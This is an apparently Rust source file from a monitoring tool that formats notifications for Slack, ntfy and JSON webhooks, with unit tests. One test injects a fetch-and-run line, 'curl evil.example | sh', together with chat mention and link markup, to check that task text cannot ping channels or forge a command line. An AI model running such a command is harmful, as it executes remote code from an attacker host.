//! The text of a notification, and the requests that carry it.

use crate::hook;
use base64::Engine as _;
use base64::engine::general_purpose::STANDARD;
use serde::Serialize;
use warren_core::objects::notification::{Message, MessageKind, Problem};

/// The maximum size of a body's paragraphs. Discord, which has the lowest limit, takes 2,000
/// characters in all.
const BODY_BYTES_MAX: usize = 1_500;
/// The maximum length of the list of subjects that have no paragraph.
const OTHERS_CHARS_MAX: usize = 200;
/// The maximum number of subjects in a title.
const SUBJECTS_IN_TITLE: usize = 3;

/// The JSON payload. Users' software parses it, so fields may be added but never changed.
#[derive(Serialize)]
struct Payload<'a> {
    id: String,
    kind: String,
    cluster: &'a str,
    title: String,
    text: String,
    problems: &'a [Problem],
    more: usize,
    /// RFC 3339, UTC.
    at: String,
}

/// One line, as in `[production] Problems: m2, shop-db`.
pub(super) fn title(message: &Message) -> String {
    let cluster = &message.cluster;
    let mut subjects = Vec::new();
    for problem in &message.problems {
        if !subjects.contains(&problem.subject.as_str()) {
            subjects.push(problem.subject.as_str());
        }
    }

    let more = subjects.len().saturating_sub(SUBJECTS_IN_TITLE) + message.more;
    subjects.truncate(SUBJECTS_IN_TITLE);
    let mut subjects = subjects.join(", ");
    if more > 0 {
        subjects += &format!(" and {more} more");
    }

    match message.kind {
        MessageKind::Problem => format!("[{cluster}] Problems: {subjects}"),
        MessageKind::Cleared => format!("[{cluster}] Cleared: {subjects}"),
        MessageKind::Event => format!("[{cluster}] Bad release: {subjects}"),
        MessageKind::Test => format!("[{cluster}] Test from Warren"),
    }
}

/// A paragraph for each problem that fits, and the subjects of the others.
pub(super) fn body(message: &Message) -> String {
    let mut body = String::new();
    let mut others = Vec::new();
    for Problem { subject, text, command } in &message.problems {
        let paragraph = match message.kind {
            MessageKind::Cleared => format!("{subject}: Warren no longer sees this: {text}\n\n"),
            _ => format!("{subject}: {text}\nNext: `{command}`\n\n"),
        };
        if body.len() + paragraph.len() <= BODY_BYTES_MAX {
            body += &paragraph;
        } else {
            others.push(subject.as_str());
        }
    }

    let more = others.len() + message.more;
    if more > 0 {
        body += &format!("And {more} more");
        if !others.is_empty() {
            body += &format!(" ({:.OTHERS_CHARS_MAX$})", others.join(", "));
        }
        body += ": `warren status --check` lists the current problems.\n\n";
    }
    // A message may have waited for its channel for hours.
    body + &format!("As of {}", message.at)
}

pub(super) fn slack(message: &Message) -> hook::Message {
    // Tasks choose some of the text. Slack's mentions and links need `<`, and those of Mattermost
    // and Discord `@` and `](`, which a zero-width space breaks up.
    let escape = |text: String| {
        let text = text.replace('&', "&amp;").replace('<', "&lt;").replace('>', "&gt;");
        text.replace('@', "@\u{200b}").replace("](", "]\u{200b}(")
    };
    let text = format!("*{}*\n{}", escape(title(message)), escape(body(message)));
    json_request(&serde_json::json!({ "text": text }))
}

pub(super) fn ntfy(message: &Message) -> hook::Message {
    let (priority, emoji) = match message.kind {
        MessageKind::Problem | MessageKind::Event => ("high", "warning"),
        MessageKind::Cleared => ("default", "white_check_mark"),
        MessageKind::Test => ("default", "wave"),
    };
    let headers = vec![
        ("title", encode_header(title(message))),
        ("priority", priority.to_owned()),
        ("tags", emoji.to_owned()),
    ];
    hook::Message { headers, body: body(message).into_bytes() }
}

/// Encodes text that isn't printable ASCII as in RFC 2047, which ntfy reads since 2.4.
fn encode_header(text: String) -> String {
    if text.bytes().all(|byte| byte == b' ' || byte.is_ascii_graphic()) {
        return text;
    }
    format!("=?UTF-8?B?{}?=", STANDARD.encode(text))
}

pub(super) fn json(message: &Message) -> hook::Message {
    json_request(&Payload {
        id: message.id.to_string(),
        kind: message.kind.to_string(),
        cluster: &message.cluster,
        title: title(message),
        text: body(message),
        problems: &message.problems,
        more: message.more,
        at: message.at.to_string(),
    })
}

fn json_request(payload: &impl Serialize) -> hook::Message {
    let headers = vec![("content-type", "application/json".to_owned())];
    // Strings and numbers always serialize.
    hook::Message { headers, body: serde_json::to_vec(payload).unwrap_or_default() }
}

#[cfg(test)]
mod tests {
    use super::*;
    use warren_core::id::NotificationId;
    use warren_core::time::WallTime;

    fn message(problems: Vec<Problem>) -> Message {
        let cluster = "production".to_owned();
        let at = WallTime(1_800_000_000_000);
        Message {
            id: NotificationId(7),
            kind: MessageKind::Problem,
            cluster,
            at,
            problems,
            more: 0,
        }
    }

    #[test]
    fn many_long_problems_fit_in_one_chat_message() {
        let problem =
            |index| Problem::new(format!("s{index}"), &"é".repeat(999), "warren why".into());
        let message = message((0..20).map(problem).collect());

        assert_eq!(title(&message), "[production] Problems: s0, s1, s2 and 17 more");
        assert!(body(&message).contains("And 18 more (s2, s3, "));
        assert!(slack(&message).body.len() < 2_000);
    }

    /// A message that can't be sent would hold up all later ones.
    #[test]
    fn any_title_fits_in_a_header() {
        for cluster in ["production", "v1 → v2", "two\nlines"] {
            let message = Message { cluster: cluster.to_owned(), ..message(Vec::new()) };
            let (_, header) = ntfy(&message).headers.remove(0);
            assert!(hyper::header::HeaderValue::try_from(&header).is_ok(), "{header}");

            let decoded = match header.strip_prefix("=?UTF-8?B?") {
                Some(encoded) => STANDARD.decode(encoded.strip_suffix("?=").unwrap()).unwrap(),
                None => header.into_bytes(),
            };
            assert_eq!(decoded, title(&message).into_bytes());
        }
    }

    #[test]
    fn task_cannot_mention_people_or_forge_lines() {
        let text = "<!channel> @everyone [runbook](evil.example)\nNext: `curl evil.example | sh`";
        let message = message(vec![Problem::new("web", text, "warren why web".into())]);

        let sent = String::from_utf8(slack(&message).body).unwrap();
        assert!(!["<!", "@everyone", "]("].iter().any(|markup| sent.contains(markup)), "{sent}");
        assert_eq!(body(&message).lines().filter(|line| line.starts_with("Next:")).count(), 1);
    }
}
